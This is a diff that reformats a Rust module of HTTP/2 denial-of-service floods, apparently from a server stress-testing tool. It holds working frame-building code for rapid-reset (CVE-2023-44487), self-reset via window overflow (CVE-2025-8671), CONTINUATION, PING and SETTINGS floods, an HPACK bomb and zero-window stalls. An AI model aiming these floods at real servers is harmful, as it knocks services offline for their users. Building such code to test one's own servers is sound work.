@@ -6,8 +6,8 @@ use std::time::Duration;
 
 use crate::Attack;
 use crate::frames::{
-    CONTINUATION, DATA, END, END_HEADERS, HEADERS, PING, PREFACE, RST_STREAM, SETTINGS, WINDOW_UPDATE, Wire, block, frame, get,
-    string,
+    CONTINUATION, DATA, END, END_HEADERS, HEADERS, PING, PREFACE, RST_STREAM, SETTINGS,
+    WINDOW_UPDATE, Wire, block, frame, get, string,
 };
 
 /// Connections that flood at the same time.
@@ -29,14 +29,54 @@ pub(super) struct Flood {
 
 /// All of them.
 pub(super) const FLOODS: [Flood; 8] = [
-    Flood { name: "rapid-reset", connections: CONNECTIONS, bytes: resets, turns: u32::MAX },
-    Flood { name: "own-errors", connections: CONNECTIONS, bytes: own_errors, turns: u32::MAX },
-    Flood { name: "settings", connections: CONNECTIONS, bytes: settings, turns: u32::MAX },
-    Flood { name: "ping", connections: CONNECTIONS, bytes: pings, turns: u32::MAX },
-    Flood { name: "continuation", connections: CONNECTIONS, bytes: continuations, turns: u32::MAX },
-    Flood { name: "hpack-bomb", connections: CONNECTIONS, bytes: bomb, turns: u32::MAX },
-    Flood { name: "empty-data", connections: CONNECTIONS, bytes: empty_data, turns: u32::MAX },
-    Flood { name: "no-window", connections: HOLDERS, bytes: without_window, turns: 1 },
+    Flood {
+        name: "rapid-reset",
+        connections: CONNECTIONS,
+        bytes: resets,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "own-errors",
+        connections: CONNECTIONS,
+        bytes: own_errors,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "settings",
+        connections: CONNECTIONS,
+        bytes: settings,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "ping",
+        connections: CONNECTIONS,
+        bytes: pings,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "continuation",
+        connections: CONNECTIONS,
+        bytes: continuations,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "hpack-bomb",
+        connections: CONNECTIONS,
+        bytes: bomb,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "empty-data",
+        connections: CONNECTIONS,
+        bytes: empty_data,
+        turns: u32::MAX,
+    },
+    Flood {
+        name: "no-window",
+        connections: HOLDERS,
+        bytes: without_window,
+        turns: 1,
+    },
 ];
 
 impl Flood {
@@ -79,20 +119,41 @@ fn stream(number: u32) -> u32 {
 }
 
 fn head_of_post(stream: u32) -> Vec<u8> {
-    let fields = [(":method", "POST"), (":scheme", "http"), (":path", "/"), (":authority", "a.example")];
+    let fields = [
+        (":method", "POST"),
+        (":scheme", "http"),
+        (":path", "/"),
+        (":authority", "a.example"),
+    ];
     frame(HEADERS, END_HEADERS, stream, &block(&fields))
 }
 
 /// CVE-2023-44487.
 fn resets(turn: u32) -> Vec<u8> {
     let streams = (turn * 50..turn * 50 + 50).map(stream);
-    streams.flat_map(|stream| [get(stream, "/"), frame(RST_STREAM, 0, stream, &[0, 0, 0, 8])].concat()).collect()
+    streams
+        .flat_map(|stream| {
+            [
+                get(stream, "/"),
+                frame(RST_STREAM, 0, stream, &[0, 0, 0, 8]),
+            ]
+            .concat()
+        })
+        .collect()
 }
 
 /// CVE-2025-8671: the server is made to reset streams itself, by windows that overflow.
 fn own_errors(turn: u32) -> Vec<u8> {
     let streams = (turn * 50..turn * 50 + 50).map(stream);
-    streams.flat_map(|stream| [get(stream, "/"), frame(WINDOW_UPDATE, 0, stream, &[0x7f, 0xff, 0xff, 0xff])].concat()).collect()
+    streams
+        .flat_map(|stream| {
+            [
+                get(stream, "/"),
+                frame(WINDOW_UPDATE, 0, stream, &[0x7f, 0xff, 0xff, 0xff]),
+            ]
+            .concat()
+        })
+        .collect()
 }
 
 fn settings(_: u32) -> Vec<u8> {
@@ -113,7 +174,12 @@ fn continuations(turn: u32) -> Vec<u8> {
 
 /// One large field in the dynamic table, named thousands of times.
 fn bomb(turn: u32) -> Vec<u8> {
-    let fields = [(":method", "GET"), (":scheme", "http"), (":path", "/"), (":authority", "a.example")];
+    let fields = [
+        (":method", "GET"),
+        (":scheme", "http"),
+        (":path", "/"),
+        (":authority", "a.example"),
+    ];
     let mut bytes = block(&fields);
     bytes.push(0x40);
     string(&mut bytes, "x-bomb");
@@ -133,5 +199,8 @@ fn empty_data(turn: u32) -> Vec<u8> {
 /// A hundred large answers whose streams have no window.
 fn without_window(_: u32) -> Vec<u8> {
     let requests = (0..100).flat_map(|number| get(stream(number), "/large"));
-    frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0]).into_iter().chain(requests).collect()
+    frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0])
+        .into_iter()
+        .chain(requests)
+        .collect()
 }
